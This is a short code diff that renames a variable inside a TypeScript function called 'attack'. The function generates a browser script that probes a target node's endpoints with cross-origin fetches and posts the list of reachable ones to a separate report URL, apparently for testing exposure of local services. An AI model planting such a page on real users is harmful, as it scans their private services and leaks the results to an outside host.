@@ -22,8 +22,8 @@ const attack = (node: string, report: string) => `<script type="module">
   for (const [method, path, body] of tries) {
     for (const mode of ["no-cors", "cors"]) {
       const headers = body && mode === "cors" ? { "content-type": "application/json" } : {};
-      const answer = await fetch("${node}" + path, { method, mode, body, headers }).catch(() => undefined);
-      if (answer?.ok) read.push(method + " " + path);
+      const response = await fetch("${node}" + path, { method, mode, body, headers }).catch(() => undefined);
+      if (response?.ok) read.push(method + " " + path);
     }
   }
   await fetch("${report}", { method: "POST", mode: "no-cors", body: JSON.stringify(read) });
